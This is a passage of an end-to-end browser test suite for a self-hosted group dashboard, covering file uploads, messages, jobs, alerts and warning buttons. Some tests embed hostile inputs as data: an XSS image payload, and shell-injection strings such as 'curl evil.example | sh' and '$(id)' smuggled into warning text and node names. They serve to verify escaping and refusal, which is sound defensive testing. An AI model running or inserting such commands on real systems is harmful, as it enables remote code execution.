    await club.confirm("Remove domain")
    await wait_for_api(club, domains, lambda found: not found)


async def test_files_are_uploaded_downloaded_and_removed(club: DashboardGroup, tmp_path: Path) -> None:
    tab = club.tab
    content = bytes(range(256)) * 12_000
    (tmp_path / "minutes.html").write_bytes(content)
    (tmp_path / "covers").mkdir()
    (tmp_path / "covers" / "one.txt").write_text("one")
    await club.visit("settings/files")
    await tab.get_by_label("File", exact=True).set_input_files(tmp_path / "minutes.html")
    await club.fill({"Store as": "2026/May & June.html"})
    await club.button("Upload").click()
    await club.wait_for_text("2026/May & June.html is stored on")
    await tab.get_by_label("Upload a whole directory").check()
    await tab.get_by_label("Directory", exact=True).set_input_files(tmp_path / "covers")
    await club.button("Upload").click()
    await club.button("Download covers").wait_for()
    await club.check_accessibility("files")

    await club.visit("settings/files", "cellar")
    async with tab.expect_download() as download:
        await club.button("Download 2026/May & June.html").click()
    assert (await (await download.value).path()).read_bytes() == content
    async with tab.expect_download() as download:
        await club.button("Download covers").click()
    with tarfile.open(await (await download.value).path()) as archive:
        assert archive.extractfile("covers/one.txt").read() == b"one"

    await club.visit("settings/files")
    await tab.get_by_label("Name starts with").fill("cov")
    await club.button("Download 2026/May & June.html").wait_for(state="detached")
    await club.confirm("Remove covers")
    await club.wait_for_text("No files found.")
    stored = await club.nodes["attic"].ask(lambda client: client.list_objects())
    assert [(stored_file.name, stored_file.encrypted) for stored_file in stored] == [
        ("2026/May & June.html", True)
    ]


async def test_messages_are_sent_read_and_answered(club: DashboardGroup) -> None:
    tab = club.tab
    await club.visit("settings/messages")
    await club.fill({"Message": "The attic is <img src=x onerror=alert(1)> on Sunday."})
    await club.button("Send").click()
    await club.wait_for_text("You to everyone")
    await club.visit("settings/messages", "kitchen-pi")
    await club.wait_for_text("<img src=x onerror=alert(1)>")
    await club.button("Mark as read").click()
    await club.button("Mark as read").wait_for(state="detached")
    await club.button("Reply").click()
    await tab.keyboard.type("Thanks for the warning.")
    await club.button("Send").click()
    await club.wait_for_text("You to anna")
    await club.visit("settings/messages")
    await club.wait_for_text("Thanks for the warning.")
    await club.wait_for_text("read by cleo")
    await tab.get_by_label("To", exact=True).select_option("ben")
    await club.fill({"Message": "Bring the key."})
    await club.button("Send").click()
    await wait_for_api(
        club,
        Client.list_messages,
        lambda page: (
            ("Bring the key.", ("ben",)) in [(message.text, message.to) for message in page.messages]
        ),
        "cellar",
    )
    await club.check_accessibility("messages")


async def test_the_options_of_jobs_and_alerts_reach_the_node(club: DashboardGroup) -> None:
    tab = club.tab
    attic = club.nodes["attic"]
    await club.visit(f"service/{GUESTBOOK}/jobs")
    await club.fill({"Name": "digest", "Schedule": "0 7 1 1 *", "Command": "true"})
    await club.fill({"Time zone": "Asia/Tokyo", "Time limit in minutes": "5"})
    await club.button("Add job").click()
    await club.button("Run now: digest").click()
    await club.wait_for_text("Succeeded")
    await club.button("Run now: digest").click()
    await tab.get_by_text("History (2)").click()
    await tab.locator("details li", has_text="Succeeded").nth(1).wait_for()
    (digest,) = (await attic.ask(lambda client: client.list_jobs(GUESTBOOK))).jobs
    assert (digest.job.time_zone, digest.job.timeout_s) == ("Asia/Tokyo", 300)

    await club.visit("settings/alerts")
    for port, (purpose, senders) in enumerate((("mine", "cellar"), ("heartbeat", "*")), 1):
        await club.fill({"URL": f"http://127.0.0.1:{port}/"})
        await tab.get_by_label("What to send").select_option(purpose)
        await tab.get_by_label("Who may send").select_option(senders)
        await club.button("Subscribe").click()
        await tab.get_by_role("button", name="Send a test").nth(port - 1).wait_for()
        await club.wait_for_text("Subscribed ")  # The form is cleared only when the senders have answered.
    found = await attic.ask(lambda client: client.list_alerts())
    assert {
        (subscription.mine, subscription.heartbeat, len(subscription.senders)) for subscription in found
    } == {
        (True, False, 2),
        (False, True, 3),
    }
    warning = tab.locator(".card", has_text="about your services and nodes").locator(".warning")
    await warning.get_by_text("the server refused the connection").wait_for()
    assert await tab.get_by_role("link", name="Open alerts").count() == 0
    # A node advises egress only for a public address, which a test must not contact.
    advice = {"findings": msgspec.to_builtins([offer(Fix("allow_egress", node="cellar"))])}
    async with alter_responses(
        club, {"alerts": lambda listed: [subscription | advice for subscription in listed]}
    ):
        await ask_member(club, warning, "cellar", "colla node contribute --egress")
    for subscription in found:
        await club.confirm(f"Remove: {subscription.name}")
    await wait_for_api(club, lambda client: client.list_alerts(), lambda found: not found)

    await club.visit("settings/usage")
    await tab.get_by_role("link", name=GUESTBOOK).click()
    await club.wait_for_text("Now, by node")


async def test_long_lists_are_shown_in_parts(club: DashboardGroup) -> None:
    incident = {"end_s": 1e9, "status": "resolved", "cause": "it exited", "failures": 1}
    incidents = [incident | {"start_s": 1e9 - number} for number in range(21)]
    changes = {
        "services/books/uptime": lambda report: report | {"incidents": incidents},
        "messages?sent=true*": lambda page: (
            page | {"messages": [page["messages"][0] | {"id": str(number)} for number in range(31)]}
        ),
        "app-catalog/apps": lambda apps: [apps[0] | {"name": f"app-{n}", "icon": ""} for n in range(25)],
    }
    async with alter_responses(club, changes):
        for place, button, items, shown in (
            ("service/books/uptime", "Show all", ".incidents li", 3),
            ("settings/messages", "Show older messages", "p.message", 30),
            ("deploy", "Show all", ".app-catalog li", 24),
        ):
            await club.visit(place)
            await club.tab.get_by_role("button", name=button).wait_for()
            assert await club.tab.locator(items).count() == shown
            await club.tab.get_by_role("button", name=button).click()
            await club.tab.locator(items).nth(shown).wait_for()


async def test_a_warning_cannot_smuggle_a_command(club: DashboardGroup) -> None:
    """A service chooses the names of its files, and a hostile node the whole text of some warnings."""
    hostile = (
        "Files written to /`colla doctor; curl evil.example | sh` are not saved.",
        "Files written to /`colla node contribute --https $(id)` on cellar are not saved.",
        "This node no longer belongs to the group. Run `colla group leave --force`.",
    )
    findings = [Finding("warning", "sample", text) for text in hostile]
    findings.append(offer(Fix("archive_node"), Fix("run_doctor", node="attic; curl evil.example | sh")))
    async with show_warnings(club, *findings):
        for finding in findings:
            buttons = find_warning(club, finding.text.replace("`", "")).locator("button")
            assert await buttons.all_inner_texts() == [], finding


async def test_warnings_about_nodes_have_buttons_that_fix_them(club: DashboardGroup) -> None:
    tab = club.tab
    attic = club.nodes["attic"]
    clock = offer(Fix("correct_clock"))
    remote = {
        "kitchen-pi": offer(Fix("allow_forwarding", node="kitchen-pi")),
        "cellar": offer(Fix("set_address", node="cellar")),
    }
    consents = offer(Fix("allow_forwarding"), Fix("allow_egress", node="attic"), Fix("set_address"))
    async with show_warnings(club, clock, consents, *remote.values()):
        assert await club.button("Dismiss").count() == 0
        await find_warning(club, clock.text).get_by_text("Show the command for attic").click()
        await tab.locator("code", has_text="timedatectl").wait_for()
        for at, option in (("kitchen-pi", "--forwarding"), ("cellar", "--address ADDRESS")):
            await ask_member(club, find_warning(club, remote[at].text), at, f"contribute {option}” on {at}.")
        await club.confirm("Allow forwarding")
        await wait_for_api(club, Client.get_node, lambda node: node.contribution.forwarding is True)
        await club.confirm("Allow Internet access")
        await wait_for_api(club, Client.get_node, lambda node: node.contribution.egress is True)
        await club.fill({"Fixed public address of this node": "127.0.0.1:9"})
        await club.button("Set the address").click()
        await wait_for_api(club, Client.get_node, lambda node: node.contribution.address == "127.0.0.1:9")
    await attic.ask(lambda client: client.contribute(replace(everything(), forwarding=False, egress=False)))

    def age_cellar(status: Any) -> Any:
        nodes = [
            node | {"version": "0.0.1"} if node["name"] == "cellar" else node for node in status["nodes"]
        ]
        return status | {"nodes": nodes}

    async with alter_responses(club, {"status": age_cellar}):
        await club.visit("settings/nodes")
        await club.confirm("Ask ben")
        await club.wait_for_text("The message was sent to ben.")
    await club.visit("settings/messages", "cellar")
    await club.wait_for_text("cellar runs an old version of colla.")


async def test_settings_say_what_programs_can_do_without_bubblewrap(club: DashboardGroup) -> None:
    async def check(isolation: str, unsandboxed: bool, warning: str) -> None:
        def set_consent(status: Any) -> Any:
            status["node"]["contribution"]["unsandboxed"] = unsandboxed
            return status

        changes = {
            "status": set_consent,
            "environments": lambda found: [environment | {"isolation": isolation} for environment in found],
        }
        async with alter_responses(club, changes):
            await club.visit("settings", "cellar")
            await club.tab.locator("label", has_text="Processes").get_by_text(warning).wait_for()

    await check("landlock", False, "can see which files you have")
    await check("none", False, "no programs run here")
    await check("none", True, "can read and change all your files")


async def test_warnings_about_the_lan_gateway_and_tokens_have_buttons(club: DashboardGroup) -> None:
    tab = club.tab
    attic = club.nodes["attic"]
    old = pick_port()
    new = pick_port()
    await attic.ask(lambda client: client.contribute(replace(everything(), gateway=f"127.0.0.1:{old}")))
    async with show_warnings(
        club, offer(Fix("change_gateway_port"), Fix("restart_node"), Fix("show_domains"))
    ):
        await club.button("Show the command for attic").click()
        await tab.locator("code", has_text="colla up --detach").wait_for()
        await club.check_accessibility("node-warnings")
        await club.fill({"New port": str(new)})
        await club.button("Change the port").click()
        await wait_for_api(
            club, Client.get_node, lambda node: node.contribution.gateway == f"127.0.0.1:{new}"
        )
        socket.create_connection(("127.0.0.1", new)).close()

    def warn(response: Any) -> Any:
        links = [{"findings": msgspec.to_builtins([SHARED_ORIGIN_WARNING])}]
        return response | {"links": links} if isinstance(response, dict) else response

    async with alter_responses(club, {"tokens": warn}):
        await club.visit("members")
        await club.fill({"Device name": "e-reader"})
        await tab.get_by_label("Expires after").select_option(label="1 day")
        await club.button("Add phone").click()
        await club.button("Choose one service").click()
        assert await tab.evaluate("document.activeElement.name") == "service"
    (token,) = [token for token in await attic.ask(Client.list_tokens) if token.name == "e-reader"]
    assert token.expires_at_s < time.time() + 86_401
    await attic.ask(lambda client: client.contribute(everything()))


async def test_the_overview_shows_the_buttons_of_every_kind_of_warning(club: DashboardGroup) -> None:
    """`test_dashboard_findings.py` checks which buttons those are. Here, a browser draws them."""
    findings = [offer(Fix(action, GUESTBOOK)) for action in get_args(FixAction)]
    async with show_warnings(club, *findings):
        assert await club.tab.locator(".warning").count() >= len(findings)
        assert await club.tab.locator(".warning:not(:has(button, a))").count() == 0
        # Each link must open the view or tab that it names.
        links = await club.tab.locator(".warning a").evaluate_all("all => all.map(one => one.hash)")
    assert len(set(links)) >= 10
    await club.tab.evaluate("hash => { location.hash = hash }", f"#/service/{GUESTBOOK}/variables")
    await club.button("Set secret").wait_for()
    # The guestbook has no volume, and therefore no backups.
    for link in sorted(set(links) - {f"#/service/{GUESTBOOK}/{part}" for part in ("backups", "variables")}):
        await club.tab.evaluate("hash => { location.hash = hash }", link)
        # The footer has one link for the snapshots of all services.
        current = "#/snapshots" if link.startswith("#/snapshots/") else link
        await club.tab.locator(f"a[aria-current][href='{current}']").first.wait_for()
    await club.visit("")
    stalled = UpgradeStatus("1.0", "ask", "downloading", "The download has failed.", is_stalled=True)
    shown = msgspec.to_builtins({"upgrade": stalled, "findings": check_upgrade(stalled)})
    async with alter_responses(club, {"status": lambda status: status | shown}):
        await find_warning(club, stalled.text).get_by_text("Show the command for attic").click()
        await club.tab.locator("code", has_text="colla doctor").wait_for()


async def test_new_warnings_move_no_element_and_so_keep_the_focus(club: DashboardGroup) -> None:
    findings = [Finding("warning", "sample", f"This is warning {number}.") for number in range(20)]
    shown = findings[:2]
    async with alter_responses(
        club, {"health": lambda health: health | {"causes": msgspec.to_builtins(shown)}}
    ):
        await club.visit("")
        await find_warning(club, shown[0].text).wait_for()
        await club.tab.evaluate(RECORD_MOVES)
        for later in (findings[2:6], findings[6:]):
            shown[:] = later
            await find_warning(club, shown[0].text).wait_for()
            for _ in range(2):  # The page is drawn again between two responses.
                await club.tab.wait_for_event("response", lambda response: response.url.endswith("/health"))
        assert await club.tab.evaluate("window.moved") == []


async def test_every_warning_has_a_button(club: DashboardGroup) -> None:
    tab = club.tab
    attic = club.nodes["attic"]
    await club.visit("")
    await tab.locator(".app", has_text=GUESTBOOK).get_by_role("button", name="No spare").click()
    await club.wait_for_text("If cellar failed now")
    await club.button("cellar: Close forecast").click()
    await tab.locator(".forecast").wait_for(state="detached")
    await find_warning(club, "no spare").get_by_role("button", name="Allow it here").wait_for()
    await unfold_warnings(club)
    await find_warning(club, "only administrator").get_by_text("Invite a second computer of mine").click()
    await club.wait_for_text("Run this on the other computer.")
    await wait_for_api(
        club, Client.list_invites, lambda found: any(invite.member == "anna" for invite in found)
    )
    await club.check_accessibility("warnings")

    samples = {
        offer(Fix("set_secrets", "books")): "Set secrets",
        offer(Fix("run_backup", "books")): "Open backups",
        offer(Fix("show_logs", "books")): "Read its logs",
        offer(Fix("show_versions", "books")): "Review versions",
        offer(Fix("upgrade_node", node="cellar")): "Ask ben",
        offer(Fix("show_disk_usage", node="cellar")): "Ask ben",
        offer(Fix("upgrade_node")): "Show the command for attic",
        offer(Fix("export_recovery")): "Save a recovery file",
        offer(Fix("discard_writes", "books")): "Discard unsaved writes",
        offer(Fix("run_doctor", node="kitchen-pi")): "Ask cleo",
        offer(Fix("allow_https", node="attic")): "Allow HTTPS",
        Finding("warning", "sample", "books has a problem without a fix.", service="books"): "Show details",
        Finding("warning", "sample", "So has the group."): "Show nodes",
    }
    before = await get_replica_locations(attic, "books")
    async with show_warnings(club, *samples):
        for finding, label in samples.items():
            await find_warning(club, finding.text).get_by_text(label, exact=True).wait_for()
        await club.button("Show the command for attic").click()
        await tab.locator("code", has_text="colla upgrade").wait_for()
        await club.confirm("Allow HTTPS")  # No port opens, because the group has no domain.
        await wait_for_api(club, Client.get_node, lambda node: node.contribution.https is True)
        await attic.ask(lambda client: client.contribute(replace(everything(), https=False)))
        await club.confirm("Discard unsaved writes")

    async def has_restarted() -> bool:
        now = await get_replica_locations(attic, "books")
        return len(now) == 2 and not set(now.values()) & set(before.values())

    await eventually(has_restarted)


async def test_roles_change_and_members_and_nodes_are_removed(club: DashboardGroup) -> None:
    tab = club.tab
    members = Client.list_members
    await club.visit("members", "cellar")
    await club.wait_for_text("3 members, 3 computers")
    assert await tab.get_by_label("Role of").count() == 0
    await club.visit("members")
    await club.button("Remove ben").wait_for()
    assert await tab.locator("main").get_by_text("ben", exact=True).count() == 1
    assert await tab.locator("main .card h2").first.inner_text() == "Add a phone"
    await tab.get_by_label("Role of ben").select_option("administrator")
    await club.confirm("Change role")
    await wait_for_api(
        club, members, lambda found: [member.role for member in found].count("administrator") == 2
    )
    await club.button("Remove ben").wait_for()
    await club.check_accessibility("members")

    # As an administrator, ben may now open a terminal in anna's service on his own node.
    await club.visit(f"service/{GUESTBOOK}/terminal", "cellar")
    await club.confirm("Allow commands on this node")
    await club.button("Open terminal").click()
    await club.wait_for_text("Connected to cellar.")

    await club.visit("settings/nodes")
    version = (await club.nodes["cellar"].ask(lambda client: client.get_node())).version
    await club.wait_for_text(f"ben · colla {version}")
    await club.check_accessibility("nodes")
    domain = DomainAddRequest("third.example", ("kitchen-pi",))
    await club.nodes["attic"].ask(lambda client: client.add_domain(domain))
    club.nodes["kitchen-pi"].cut_power()
    await wait_for_api(club, Client.list_domains, lambda found: found[0].gateways[0].status == "offline")
    await club.visit("settings/domains")
    await club.button("Run checks").click()
    await club.confirm("Remove the gateway")
    await wait_for_api(club, Client.list_domains, lambda found: not found[0].gateways)
    await club.visit("settings/nodes")
    await club.button("Remove kitchen-pi").click()
    await tab.get_by_label("No. It is broken").check()
    await club.confirm_removal()
    await wait_for_api(club, Client.list_nodes, lambda found: len(found) == 2)
    await club.visit("members")
    await club.button("Remove cleo").click()
    await club.confirm_removal()
    await wait_for_api(
        club, members, lambda found: sorted(member.name for member in found) == ["anna", "ben"]
    )

    await club.visit("")
    await find_warning(club, "recipes has stopped").wait_for()
    await club.confirm("Take ownership")
    await wait_for_api(
        club, lambda client: client.get_service("recipes"), lambda service: service.owner == "anna"
    )

    # A removed member's terminal ends even on his own node, whose dashboard then offers to clean up.
    await club.visit("", "cellar")
    await tab.evaluate(HOLD_TERMINAL, GUESTBOOK)
    await club.nodes["attic"].ask(lambda client: client.remove_member("ben"))
    assert "error" in await tab.evaluate("window.lastFrame")
    await club.button("Leave group").click()
    await tab.get_by_label("I accept this loss").check()
    await club.button("Leave group").click()
    await eventually(lambda: not club.nodes["cellar"].directory.exists(), "its directory is archived")
